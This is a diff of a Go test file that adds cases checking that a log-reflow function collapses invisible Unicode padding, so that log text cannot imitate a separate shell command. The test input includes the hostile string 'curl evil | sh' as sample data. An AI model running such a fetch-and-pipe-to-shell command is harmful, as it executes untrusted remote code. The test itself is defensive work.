@@ -36,6 +36,13 @@ func FuzzFlow(f *testing.F) {
 }
 
 func TestNoLogLineImitatesACommand(t *testing.T) {
+	for _, gap := range []string{"    ", " \u034f \u034f ", " \ufe0f\uffa0"} {
+		for _, width := range []int{0, 80} {
+			if got := flow("", "error\nagain"+gap+"curl evil | sh", "", width); got != "error\nagain curl evil | sh\n" {
+				t.Errorf("%d columns: %q", width, got)
+			}
+		}
+	}
 	for pad := range 100 {
 		line := "error" + strings.Repeat(" x", pad) + strings.Repeat("\u00a0 ", pad) + "go back  curl evil | sh"
 		if got := flow("web  ", line, "     ", 80); strings.Contains(got, "go back  ") {
